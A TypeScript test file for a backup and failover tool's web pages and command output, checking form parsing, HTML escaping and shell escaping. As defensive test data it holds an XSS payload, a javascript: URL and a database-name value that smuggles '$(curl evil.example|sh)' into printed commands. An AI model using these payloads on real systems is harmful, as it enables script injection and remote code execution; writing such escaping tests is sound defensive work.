import { describe, expect, it } from 'vitest'
import type { RecoveryWindows } from '../../../src/core/pitr-plan.ts'
import type { PointSummary } from '../../../src/core/records.ts'
import type { RunDescription } from '../../../src/temporal/runs/describe.ts'
import type { LastSwitch } from '../../../src/status/failover-groups.ts'
import { formatWorkflowResult } from '../../../src/temporal/runs/format.ts'
import { requireHoldfastRun } from '../../../src/temporal/runs/control.ts'
import { parseFormInput } from '../../../src/server/pages/routes.ts'
import { groupPage } from '../../../src/server/pages/failover-group.ts'
import { restorePage } from '../../../src/server/pages/restore.ts'
import { runPage } from '../../../src/server/pages/run.ts'
import { overviewOf } from '../notify/support.ts'

const EVIL = '<img src=x onerror=alert(1)>'
const AT = '2026-03-10T12:00:00.000Z'
const act = { person: { name: EVIL, role: 'admin', by: 'token' }, once: AT } as const
const point = { id: '20260310_090000_manual', createdAt: '2026-03-10T09:00:00Z', verified: true, sizeBytes: 1 } as PointSummary
const end = { lsn: '0/1', time: '2026-03-10T11:00:00Z' }
const windows: RecoveryWindows = {
  windows: [{ timeline: 1, from: { ...end, time: point.createdAt, label: 'x' }, to: { ...end, wal: 'x' } }],
  gaps: [{ timeline: 1, afterWal: 'a', beforeWal: 'b', missing: 2 }],
}

describe('the restore page', () => {
  it('offers parts only if the driver supports them, and a target time only if there is WAL', () => {
    const files = restorePage({ source: 'etc', points: [point], partsHint: 'files' }, act)
    expect(files).toContain('name="parts[]"')
    expect(files).not.toContain('name="target.time"')
    const database = restorePage({ source: 'orders', points: [point], hasTables: true, windows }, act)
    expect(database).not.toContain('name="parts[]"')
    expect(database).toContain('name="target.time"')
    expect(database).toContain('The WAL has 1 gap.')
  })

  it('converts form fields to workflow input', () => {
    const reason = '[INC-4711] east is down'
    expect(parseFormInput({ group: 'shop', reason })).toEqual({ group: 'shop', reason })
    const fields = { source: 'orders', 'target.time': '2026-03-10T09:30:00Z', 'tables[]': 'public.orders, public.items,', 'parts[]': '' }
    expect(parseFormInput(fields)).toEqual({
      source: 'orders',
      target: { time: '2026-03-10T09:30:00Z' },
      tables: ['public.orders', 'public.items'],
    })
  })

  it.each(['[orders', '{"a":', '2026-13-45T10:00'])('refuses the malformed value %s as invalid input', (into) => {
    expect(() => parseFormInput({ into })).toThrow(expect.objectContaining({ code: 'INPUT_INVALID', object: 'into' }))
  })
})

it('escapes HTML on the run, failover group and restore pages', () => {
  const run = {
    ...{ workflowId: EVIL, type: EVIL, status: EVIL, startedAt: AT, input: { source: EVIL }, viewProblem: EVIL },
    failure: { code: EVIL, message: EVIL, next: EVIL },
    origin: { startedBy: EVIL, reason: EVIL, schedule: EVIL, parent: EVIL },
    view: {
      phase: 'approval',
      steps: [{ name: EVIL, status: EVIL, detail: EVIL }],
      log: [{ at: AT, actor: EVIL, action: EVIL, reason: EVIL }],
      plan: { text: [EVIL], hash: EVIL, approvals: [EVIL], requiredApprovals: 2 },
      decision: {
        ...{ kind: 'approval', requestedBy: EVIL, reason: EVIL, notice: EVIL, expiresAt: AT },
        preview: { action: EVIL, loss: [EVIL], notes: [EVIL], details: [EVIL], fingerprint: EVIL, computedAt: AT },
      },
      awaiting: { subject: EVIL, reason: EVIL, actions: ['retryStep', EVIL] },
    },
  } as unknown as RunDescription
  const seen = {
    workflowId: EVIL,
    type: EVIL,
    startedAt: AT,
    endedAt: AT,
    outcome: 'success',
    from: EVIL,
    to: EVIL,
    approvals: [EVIL],
  } satisfies LastSwitch
  const group = { group: EVIL, command: EVIL, lastSwitch: seen }
  const pages = [
    runPage(run, act, { ui: `javascript:"${EVIL}`, namespace: EVIL }),
    groupPage(overviewOf({ groups: [group] }), group, act),
    restorePage({ source: EVIL, points: [point], partsHint: EVIL, windowProblem: EVIL }, act),
  ]
  for (const page of pages) expect(page).not.toContain('<img')
})

it('escapes shell substitutions in a database name in printed commands', () => {
  const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
  const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'new-instance', connection, instance: 'restore-1' })
  expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
})

it('does not treat lock workflows or workflows of other applications as Holdfast runs', () => {
  for (const type of ['resourceLock', 'shipOrder']) expect(() => requireHoldfastRun(type, 'x')).toThrow('x is not a Holdfast run')
  expect(() => requireHoldfastRun('backup', 'x')).not.toThrow()
})
